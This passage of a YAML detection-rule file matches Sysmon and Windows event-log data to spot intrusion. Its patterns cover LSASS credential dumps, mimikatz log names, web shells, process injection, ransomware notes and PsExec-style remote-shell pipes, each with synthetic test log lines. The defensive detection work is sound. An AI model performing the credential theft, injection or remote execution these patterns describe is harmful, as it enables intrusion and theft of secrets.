    title: Root certificate or signature verifier installed by a script or tool
    description: >-
      The host will trust certificates or signatures that it rejected before. Compare the certificate or library with those that your
      organization distributes.
    severity: medium
    attack: [T1553.004, T1553.003]
    where: >-
      event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\Root\\Certificates\\\\*\\Blob",
      "*\\CryptSIPDll*\\Dll", "*\\Providers\\Trust\\FinalPolicy\\\\*") and process.executable like ("*\\cmd.exe", "*\\powershell.exe",
      "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe", "*\\certutil.exe",
      "*\\certmgr.exe", "*\\reg.exe", "*\\Users\\Public\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\certutil.exe","TargetObject":"HKLM\\SOFTWARE\\Microsoft\\SystemCertificates\\Root\\Certificates\\AB\\Blob"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\svchost.exe","TargetObject":"HKLM\\SOFTWARE\\Microsoft\\SystemCertificates\\Root\\Certificates\\AB\\Blob"}'
        alarms: []

  - id: startup-file-created
    version: 1
    title: File placed where Windows, PowerShell or Office runs it at startup
    description: The file runs at each logon, or whenever PowerShell or Office starts. Examine it and the process that wrote it.
    severity: medium
    attack: [T1547.001, T1546.013, T1137]
    where: >-
      event.dataset == windows.sysmon and event.code == 11 and file.path like ("*\\Start Menu\\Programs\\Startup\\\\*",
      "*PowerShell\\\\*profile.ps1", "*\\Word\\STARTUP\\\\*", "*\\XLSTART\\\\*", "*\\Outlook\\VbaProject.OTM",
      "*\\Microsoft\\AddIns\\\\*.xll") and not file.path like ("*\\desktop.ini", "*\\~$*", "*.tmp") and not process.executable like
      ("*\\msiexec.exe", "*\\onenote.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetFilename":"C:\\ProgramData\\Microsoft\\Windows\\Start Menu\\Programs\\StartUp\\a.vbs"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetFilename":"C:\\ProgramData\\Microsoft\\Windows\\Start Menu\\Programs\\App\\a.lnk"}'
        alarms: []

  - id: web-shell-written
    version: 1
    title: Server page written by a web server or a shell
    description: >-
      A script that the web server executes was created outside a deployment. Read the file, and search the access log for requests to it.
    severity: high
    attack: [T1505.003]
    where: >-
      event.dataset == windows.sysmon and event.code == 11 and file.path like ("*.aspx", "*.asp", "*.ashx", "*.asmx", "*.jsp", "*.jspx",
      "*.php") and (process.executable like ("*\\w3wp.exe", "*\\MSExchange*.exe", "*\\UMWorkerProcess.exe", "*\\sqlservr.exe") or
      (file.path like ("*\\wwwroot\\\\*", "*\\HttpProxy\\\\*", "*\\htdocs\\\\*", "*\\webapps\\\\*", "*\\TEMPLATE\\LAYOUTS\\\\*") and
      process.executable like ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe",
      "*\\rundll32.exe", "*\\regsvr32.exe", "*\\certutil.exe", System))) and not file.path like "*\\Temporary ASP.NET Files\\\\*"
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\inetsrv\\w3wp.exe","TargetFilename":"C:\\inetpub\\wwwroot\\a.aspx"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\inetsrv\\w3wp.exe","TargetFilename":"C:\\inetpub\\wwwroot\\a.png"}'
        alarms: []

  - id: credential-dump-written
    version: 1
    title: Copy of LSASS memory, a registry hive or the directory database written
    description: >-
      The file has password hashes or Kerberos tickets. Isolate the host, find out where the file went, and reset the credentials that it
      contains.
    severity: high
    attack: [T1003.001, T1003.002, T1003.003]
    where: >-
      (event.dataset == windows.sysmon and event.code == 11 and (file.path like ("*lsass*.dmp", "*lsass*.zip", "*lsass*.bin", "*.kirbi",
      "*.ccache", "*\\sam.hiv*", "*\\sam.sav*", "*\\security.hiv*", "*\\security.sav*", "*\\Temp\\sam", "*\\mimilsa.log",
      "*\\kiwissp.log") or (file.path like "*\\ntds.dit" and not file.path like ("?:\\Windows\\NTDS\\\\*", "*\\WinSxS\\\\*",
      "*\\System32\\\\*")) or (file.path like "*.dmp" and process.executable like ("*\\rundll32.exe", "*\\powershell.exe",
      "*\\pwsh.exe"))))
      or (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\SilentProcessExit\\lsass.exe\\\\*",
      "*\\LocalDumps\\lsass.exe\\\\*"))
      or (event.dataset == windows.eventlog and labels.channel like Application and event.code in (3000, 3001) and _all like
      "*lsass.exe*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetFilename":"C:\\Windows\\Temp\\lsass.dmp"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\WerFault.exe","TargetFilename":"C:\\Windows\\Temp\\app.dmp"}'
        alarms: []

  - id: program-dropped-by-document
    version: 1
    title: Program written by Office or a script host
    description: >-
      Documents and scripts rarely create programs, except to install malware. Examine the file and the document or script that was open.
    severity: medium
    attack: [T1204.002, T1105]
    where: >-
      event.dataset == windows.sysmon and event.code in (11, 29) and process.executable like ("*\\winword.exe", "*\\excel.exe",
      "*\\powerpnt.exe", "*\\msaccess.exe", "*\\mspub.exe", "*\\onenote.exe", "*\\eqnedt32.exe", "*\\mshta.exe", "*\\wscript.exe",
      "*\\cscript.exe", "*\\regsvr32.exe", "*\\certutil.exe", "*\\hh.exe", "*\\AcroRd32.exe") and file.path like ("*.exe", "*.dll",
      "*.scr", "*.sys", "*.bat", "*.cmd", "*.ps1", "*.vbs", "*.vbe", "*.js", "*.hta") and not file.path like ("*\\INetCache\\\\*.js",
      "*\\Wef\\\\*", "*\\assembly\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Office\\WINWORD.EXE","TargetFilename":"C:\\Users\\Public\\a.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Office\\WINWORD.EXE","TargetFilename":"C:\\Users\\Public\\a.docx"}'
        alarms: []

  - id: program-written-remotely
    version: 1
    title: Program copied to this host over SMB or Remote Desktop
    description: >-
      Another computer wrote a program into a system or startup directory, which usually precedes remote execution. Event 4624 of the same
      minute shows the source and the account.
    severity: medium
    attack: [T1570, T1021.002]
    where: >-
      event.dataset == windows.sysmon and event.code == 11 and ((process.executable like System and file.path like ("*.exe", "*.dll",
      "*.scr", "*.sys", "*.bat", "*.cmd", "*.ps1", "*.vbs", "*.vbe", "*.js", "*.hta", "*\\Windows\\__*") and file.path like
      ("?:\\Windows\\\\*", "?:\\ProgramData\\\\*", "*\\Users\\Public\\\\*", "*\\Startup\\\\*") and not file.path like ("*\\SYSVOL\\\\*",
      "*\\Windows\\CSC\\\\*")) or (process.executable like "*\\mstsc.exe" and file.path like "*\\Startup\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"System","TargetFilename":"C:\\Windows\\a.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"System","TargetFilename":"D:\\Share\\a.exe"}'
        alarms: []

  - id: system-file-planted
    version: 1
    title: Library or accessibility program placed in a system directory
    description: >-
      Privileged programs load libraries from these directories, so a planted file runs elevated. Check the file's signature and the
      process that wrote it.
    severity: medium
    attack: [T1574.001, T1548.002]
    where: >-
      event.dataset == windows.sysmon and event.code == 11 and ((file.path like ("?:\\Windows\\System32\\\\*.dll",
      "?:\\Windows\\SysWOW64\\\\*.dll", "?:\\Windows\\Microsoft.NET\\Framework*.dll") and process.executable like ("*\\Users\\\\*",
      "*\\Temp\\\\*", "*\\PerfLogs\\\\*", "*\\Windows\\Tasks\\\\*", "*\\$Recycle.Bin\\\\*", "*\\cmd.exe", "*\\powershell.exe",
      "*\\dllhost.exe", "*\\wusa.exe", "*\\explorer.exe", "*\\xcopy.exe") and not file.path like "*\\DriverStore\\\\*") or file.path like
      ("?:\\Windows \\\\*", "?:\\Program.exe", "*.exe.local\\\\*", "*\\System32\\sethc.exe", "*\\System32\\utilman.exe",
      "*\\System32\\osk.exe", "*\\wlbsctrl.dll", "*\\TSMSISrv.dll", "*\\TSVIPSrv.dll", "*\\WindowsCoreDeviceInfo.dll", "*\\wow64log.dll",
      "*\\System32\\ualapi.dll")) and not process.executable like ("*\\TiWorker.exe", "*\\poqexec.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\dllhost.exe","TargetFilename":"C:\\Windows\\System32\\sysprep\\a.dll"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\msiexec.exe","TargetFilename":"C:\\Windows\\System32\\a.dll"}'
        alarms: []

  - id: file-time-forged
    version: 1
    title: Creation time of a program changed by a script or an uninstalled program
    description: >-
      Intruders backdate their files so that they look like part of the system. Examine the file; labels.created_before has its real time.
    severity: medium
    attack: [T1070.006]
    where: >-
      event.dataset == windows.sysmon and event.code == 2 and file.path like ("*.exe", "*.dll", "*.scr", "*.sys", "*.bat", "*.cmd",
      "*.ps1", "*.vbs", "*.vbe", "*.js", "*.hta", "*.aspx", "*.php") and process.executable like ("*\\cmd.exe", "*\\powershell.exe",
      "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe", "*\\Users\\Public\\\\*",
      "*\\Desktop\\\\*", "*\\AppData\\Roaming\\\\*", "*\\PerfLogs\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":2,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Users\\Public\\a.exe","TargetFilename":"C:\\Windows\\b.dll"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":2,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Program Files\\7-Zip\\7z.exe","TargetFilename":"C:\\Tools\\b.dll"}'
        alarms: []

  - id: program-in-data-stream
    version: 1
    title: Program or script hidden in an alternate data stream
    description: >-
      Directory listings do not show streams. Extract the stream with Get-Content -Stream, and examine it and the process that wrote it.
    severity: medium
    attack: [T1564.004]
    where: >-
      event.dataset == windows.sysmon and event.code in (11, 15) and file.path like ("?:\\\\*:*.exe", "?:\\\\*:*.dll", "?:\\\\*:*.ps1",
      "?:\\\\*:*.vbs", "?:\\\\*:*.js", "?:\\\\*:*.bat", "?:\\\\*:*.hta")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":15,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetFilename":"C:\\Users\\Public\\a.txt:b.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":15,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetFilename":"C:\\Users\\Public\\b.exe:Zone.Identifier"}'
        alarms: []

  - id: ransom-notes-written
    version: 1
    title: Ransom notes written to many directories
    description: >-
      Ransomware leaves its instructions in every directory that it encrypts. Isolate the host at once, and disable the account.
    severity: critical
    attack: [T1486]
    where: >-
      event.dataset == windows.sysmon and event.code == 11 and file.path like ("*decrypt*.txt", "*decrypt*.hta", "*ransom*.txt",
      "*recover*files*.txt", "*restore*files*.txt", "*how*to*recover*.txt")
    key: [host.name, user.name?]
    distinct: file.path
    threshold: 10
    window_seconds: 300
    examples:
      - lines:
          - repeat: 10
            line: '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","EventTime":"2026-12-01 10:00:00","TargetFilename":"D:\\Share\\{n}\\HOW_TO_DECRYPT.txt"}'
        alarms: [pc-7.example]
      - lines:
          - repeat: 10
            line: '{"Hostname":"pc-7.example","EventID":11,"Channel":"Microsoft-Windows-Sysmon/Operational","EventTime":"2026-12-01 10:00:00","TargetFilename":"D:\\Share\\{n}\\README.txt"}'
        alarms: []

  - id: lsass-memory-read
    version: 1
    title: Memory of LSASS opened by an unexpected program
    description: >-
      LSASS holds the credentials of everyone who is logged on. Examine the program, and reset those credentials unless it is a security
      product, which you can exclude.
    severity: high
    attack: [T1003.001]
    where: >-
      event.dataset == windows.sysmon and event.code == 10 and labels.target_image like "*\\lsass.exe" and labels.granted_access like
      ("*1?", "*3?", "*5?", "*7?", "*f?", "0x40", "0x1440") and (not process.executable like ("?:\\Windows\\System32\\\\*",
      "?:\\Windows\\SysWOW64\\\\*", "?:\\Windows\\WinSxS\\\\*", "?:\\Program Files*", "?:\\ProgramData\\Microsoft\\\\*",
      "?:\\Windows\\Sysmon*", "*\\procmon64.exe", "*\\procexp64.exe") or process.executable like ("*\\cmd.exe", "*\\powershell.exe",
      "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe") or labels.call_trace like
      ("*dbghelp*", "*dbgcore*", "*comsvcs*", "*UNKNOWN*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":10,"Channel":"Microsoft-Windows-Sysmon/Operational","SourceImage":"C:\\Users\\Public\\a.exe","TargetImage":"C:\\Windows\\system32\\lsass.exe","GrantedAccess":"0x1010"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":10,"Channel":"Microsoft-Windows-Sysmon/Operational","SourceImage":"C:\\Users\\Public\\a.exe","TargetImage":"C:\\Windows\\system32\\lsass.exe","GrantedAccess":"0x1000"}'
          - '{"Hostname":"pc-7.example","EventID":10,"Channel":"Microsoft-Windows-Sysmon/Operational","SourceImage":"C:\\Windows\\system32\\csrss.exe","TargetImage":"C:\\Windows\\system32\\lsass.exe","GrantedAccess":"0x1fffff"}'
        alarms: []

  - id: process-opened-for-injection
    version: 1
    title: Process opened for writing by code without a file
    description: >-
      Code that belongs to no loaded library obtained the right to write to another process, as injected code does when it spreads.
      Capture the memory of both processes.
    severity: medium
    attack: [T1055]
    where: >-
      event.dataset == windows.sysmon and event.code == 10 and labels.granted_access like ("0x1f?fff", "*2a", "*3a", "*7a") and
      labels.call_trace like "*UNKNOWN(*" and not labels.call_trace like ("*\\Microsoft.NET\\\\*", "*\\assembly\\\\*", "*UNKNOWN(FFFF*")
      and not process.executable same_as labels.target_image and (not process.executable like "?:\\Program Files*" or process.executable
      like ("*\\winword.exe", "*\\excel.exe", "*\\powerpnt.exe", "*\\msaccess.exe", "*\\mspub.exe", "*\\onenote.exe", "*\\eqnedt32.exe"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":10,"Channel":"Microsoft-Windows-Sysmon/Operational","SourceImage":"C:\\a.exe","TargetImage":"C:\\Windows\\explorer.exe","GrantedAccess":"0x1fffff","CallTrace":"ntdll.dll+9f UNKNOWN(0000021A)"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":10,"Channel":"Microsoft-Windows-Sysmon/Operational","SourceImage":"C:\\a.exe","TargetImage":"C:\\Windows\\explorer.exe","GrantedAccess":"0x1000","CallTrace":"ntdll.dll+9f UNKNOWN(0000021A)"}'
        alarms: []

  - id: system-process-opened
    version: 1
    title: System process opened with broad rights by a script or an uninstalled program
    description: >-
      With this handle, a program can take the SYSTEM token of the process, start children under it, or inject code. Examine the program
      and what started next.
    severity: medium
    attack: [T1134.001, T1055]
    where: >-
      event.dataset == windows.sysmon and event.code == 10 and labels.target_image like ("*\\winlogon.exe", "*\\services.exe",
      "*\\wininit.exe", "*\\spoolsv.exe", "*\\svchost.exe") and labels.granted_access like ("0x1f?fff", "*2a", "*3a", "*7a", "*80", "*c0")
      and process.executable like ("*\\Users\\\\*", "*\\Temp\\\\*", "*\\PerfLogs\\\\*", "*\\Windows\\Tasks\\\\*", "*\\$Recycle.Bin\\\\*",
      "*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe",
      "*\\regsvr32.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":10,"Channel":"Microsoft-Windows-Sysmon/Operational","SourceImage":"C:\\Users\\Public\\a.exe","TargetImage":"C:\\Windows\\system32\\winlogon.exe","GrantedAccess":"0x1fffff"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":10,"Channel":"Microsoft-Windows-Sysmon/Operational","SourceImage":"C:\\Users\\Public\\a.exe","TargetImage":"C:\\Windows\\system32\\winlogon.exe","GrantedAccess":"0x1000"}'
        alarms: []

  - id: thread-injected
    version: 1
    title: Thread created in another process
    description: >-
      The thread starts outside any library, loads one, or comes from a script host or an uninstalled program. Examine the source, and
      capture the memory of the target.
    severity: medium
    attack: [T1055]
    where: >-
      event.dataset == windows.sysmon and event.code == 8 and (process.executable like ("*\\Users\\\\*", "*\\Temp\\\\*",
      "*\\PerfLogs\\\\*", "*\\Windows\\Tasks\\\\*", "*\\$Recycle.Bin\\\\*", "*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe",
      "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe", "*\\winword.exe", "*\\excel.exe",
      "*\\powerpnt.exe", "*\\msaccess.exe", "*\\mspub.exe", "*\\onenote.exe", "*\\eqnedt32.exe") or ((not exists labels.start_module or
      labels.start_function like "LoadLibrary*") and not process.executable like ("?:\\Windows\\System32\\\\*",
      "?:\\Windows\\SysWOW64\\\\*", "?:\\Windows\\WinSxS\\\\*", "?:\\Program Files*", "?:\\ProgramData\\Microsoft\\\\*"))) and not
      labels.start_function in (CtrlRoutine, DbgUiRemoteBreakin)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":8,"Channel":"Microsoft-Windows-Sysmon/Operational","SourceImage":"C:\\Users\\Public\\a.exe","TargetImage":"C:\\Windows\\explorer.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":8,"Channel":"Microsoft-Windows-Sysmon/Operational","SourceImage":"C:\\Windows\\System32\\csrss.exe","TargetImage":"C:\\Windows\\System32\\cmd.exe","StartFunction":"CtrlRoutine"}'
        alarms: []

  - id: code-injected-into-lsass
    version: 1
    title: Thread or unsigned library in LSASS
    description: >-
      Code in LSASS can read and alter every logon. Identify the library or the source process, and reset the credentials used on this
      host if it is unknown.
    severity: high
    attack: [T1003.001, T1547.008]
    where: >-
      event.dataset == windows.sysmon and ((event.code == 8 and labels.target_image like "*\\lsass.exe" and not process.executable like
      ("*\\System32\\csrss.exe", "*\\System32\\wininit.exe", "*\\MsMpEng.exe")) or (event.code == 7 and process.executable like
      "*\\lsass.exe" and labels.signed like false))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":8,"Channel":"Microsoft-Windows-Sysmon/Operational","SourceImage":"C:\\a.exe","TargetImage":"C:\\Windows\\System32\\lsass.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\lsass.exe","ImageLoaded":"C:\\Windows\\System32\\a.dll","Signed":"false"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\lsass.exe","ImageLoaded":"C:\\Windows\\System32\\kerberos.dll","Signed":"true"}'
        alarms: []

  - id: process-image-replaced
    version: 1
    title: Image of a running process replaced
    description: >-
      The code in memory differs from the file on disk, as after process hollowing. Capture the memory of the process, and examine its
      parent.
    severity: medium
    attack: [T1055.012]
    where: >-
      event.dataset == windows.sysmon and event.code == 25 and not process.executable like ("?:\\Program Files*",
      "*\\AppData\\Local\\Programs\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":25,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\svchost.exe","Type":"Image is replaced"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":25,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Program Files\\Browser\\browser.exe","Type":"Image is replaced"}'
        alarms: []

  - id: library-side-loaded
    version: 1
    title: Unsigned library loaded in place of a system library, or by a system program
    description: >-
      A trusted program runs foreign code, which hides it and can elevate it. Examine the library and the process that wrote it.
    severity: medium
    attack: [T1574.001]
    where: >-
      event.dataset == windows.sysmon and event.code == 7 and labels.signed like false and not file.path like ("*\\assembly\\\\*",
      "*\\WinSxS\\\\*", "?:\\Program Files*", "*\\Temporary ASP.NET Files\\\\*", "*.exe") and ((process.executable like "?:\\Windows\\\\*"
      and (file.path like ("*\\Users\\\\*", "*\\Temp\\\\*", "*\\PerfLogs\\\\*", "*\\Windows\\Tasks\\\\*", "*\\$Recycle.Bin\\\\*",
      "?:\\ProgramData\\\\*") or not exists labels.file_company) and not process.executable like ("*\\msiexec.exe", "*\\Temp\\\\*")) or
      file.path like ("*\\version.dll", "*\\winmm.dll", "*\\dbghelp.dll", "*\\cryptbase.dll", "*\\cryptsp.dll", "*\\uxtheme.dll",
      "*\\dwmapi.dll", "*\\wtsapi32.dll", "*\\userenv.dll", "*\\secur32.dll", "*\\winhttp.dll", "*\\profapi.dll", "*\\propsys.dll",
      "*\\comctl32.dll", "*\\amsi.dll", "*\\mpsvc.dll", "*\\mpclient.dll", "*\\wwlib.dll"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Users\\Public\\app.exe","ImageLoaded":"C:\\Users\\Public\\version.dll","Signed":"false"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Users\\Public\\app.exe","ImageLoaded":"C:\\Windows\\System32\\version.dll","Signed":"true"}'
        alarms: []

  - id: powershell-in-other-process
    version: 1
    title: PowerShell or .NET loaded into an unexpected process
    description: >-
      Intruders host the engine in another program to evade controls on powershell.exe. Check the program's command line and parent, and
      its script block events.
    severity: medium
    attack: [T1059.001, T1620]
    where: >-
      event.dataset == windows.sysmon and (((event.code == 7 and file.path like "*\\System.Management.Automation*.dll") or (event.code ==
      17 and labels.pipe like "\\PSHost*")) and not process.executable like ("*\\powershell.exe", "*\\powershell_ise.exe", "*\\pwsh.exe",
      "*\\wsmprovhost.exe", "*\\sdiagnhost.exe", "*\\mscorsvw.exe", "*\\ServerManager.exe", "*\\dsac.exe", "*\\mmc.exe", "*\\w3wp.exe",
      "*\\wmiprvse.exe", "*\\CompatTelRunner.exe", "?:\\Program Files*", "?:\\ProgramData\\Microsoft\\\\*") or (event.code == 7 and
      file.path like "*\\clr.dll" and process.executable like ("*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\regsvr32.exe",
      "*\\wmic.exe", "*\\notepad.exe", "*\\spoolsv.exe")))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\rundll32.exe","ImageLoaded":"C:\\Windows\\assembly\\System.Management.Automation.ni.dll"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":17,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\WindowsPowerShell\\v1.0\\powershell.exe","PipeName":"\\PSHost.1.2"}'
        alarms: []

  - id: script-engine-in-unexpected-process
    version: 1
    title: Office loaded WMI, or a system tool loaded a script engine
    description: >-
      Macros start processes through WMI to hide their parent, and wmic, regsvr32 and cmstp run scripts that application control would
      block. Examine the document or the command line.
    severity: medium
    attack: [T1059.005, T1047, T1220]
    where: >-
      event.dataset == windows.sysmon and event.code == 7 and ((process.executable like ("*\\winword.exe", "*\\excel.exe",
      "*\\powerpnt.exe", "*\\msaccess.exe", "*\\mspub.exe", "*\\onenote.exe", "*\\eqnedt32.exe") and file.path like ("*\\wbemdisp.dll",
      "*\\wshom.ocx")) or (process.executable like ("*\\wmic.exe", "*\\regsvr32.exe", "*\\cmstp.exe", "*\\msxsl.exe") and file.path like
      ("*\\jscript.dll", "*\\vbscript.dll", "*\\scrobj.dll")))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Office\\EXCEL.EXE","ImageLoaded":"C:\\Windows\\System32\\wbem\\wbemdisp.dll"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":7,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\cscript.exe","ImageLoaded":"C:\\Windows\\System32\\vbscript.dll"}'
        alarms: []

  - id: driver-suspicious
    version: 1
    title: Unsigned driver, or driver from a user-writable directory, loaded
    description: >-
      Intruders load vulnerable or malicious drivers to gain kernel rights and stop security products. Look up the driver's hash, and find
      the service that installed it.
    severity: high
    attack: [T1068, T1014]
    where: >-
      event.dataset == windows.sysmon and event.code == 6 and (labels.signature_status like (Revoked, Expired) or file.path like
      ("*\\Users\\\\*", "*\\Temp\\\\*", "*\\PerfLogs\\\\*", "*\\Windows\\Tasks\\\\*", "*\\$Recycle.Bin\\\\*") or (labels.signed like false
      and not file.path like ("*\\System32\\drivers\\\\*", "*\\DriverStore\\\\*")))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":6,"Channel":"Microsoft-Windows-Sysmon/Operational","ImageLoaded":"C:\\Users\\Public\\a.sys","Signed":"true"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":6,"Channel":"Microsoft-Windows-Sysmon/Operational","ImageLoaded":"C:\\Windows\\System32\\drivers\\disk.sys","Signed":"true"}'
        alarms: []

  - id: disk-read-directly
    version: 1
    title: Disk read directly by a script or an uninstalled program
    description: >-
      Reading the volume bypasses file locks and permissions, for example to copy the password databases. Examine the program and the
      files that it wrote.
    severity: medium
    attack: [T1006, T1003]
    where: >-
      event.dataset == windows.sysmon and event.code == 9 and process.executable like ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe",
      "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe", "*\\Users\\Public\\\\*",
      "*\\Desktop\\\\*", "*\\Downloads\\\\*", "*\\Windows\\Temp\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":9,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Users\\Public\\a.exe","Device":"\\Device\\HarddiskVolume2"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":9,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\defrag.exe","Device":"\\Device\\HarddiskVolume2"}'
        alarms: []

  - id: remote-execution-pipe
    version: 1
    title: Named pipe of a remote shell
    description: >-
      PsExec and similar tools carry a shell's input and output in such pipes. Find the source of the network logon, and confirm it with
      the account's owner.
    severity: high
    attack: [T1569.002, T1021.002]
    where: >-
      (event.dataset == windows.sysmon and event.code in (17, 18) and labels.pipe like ("\\PSEXESVC*", "\\PAExec*", "\\RemCom*",
      "\\csexec*", "\\ahexec*", "*-stdin", "*-stdout", "*-stderr"))
      or (event.dataset == windows.security and event.code == 5145 and labels.share like "*\\IPC$" and labels.share_file like
      ("PSEXESVC*", "PAExec*", "RemCom*", "csexec*", "ahexec*", "*-stdin", "*-stdout", "*-stderr"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":17,"Channel":"Microsoft-Windows-Sysmon/Operational","PipeName":"\\svc-PC-3-412-stdin"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5145,"Channel":"Security","ShareName":"\\\\*\\IPC$","RelativeTargetName":"RemCom_communicaton"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":17,"Channel":"Microsoft-Windows-Sysmon/Operational","PipeName":"\\wkssvc"}'
        alarms: []

  - id: impersonation-pipe
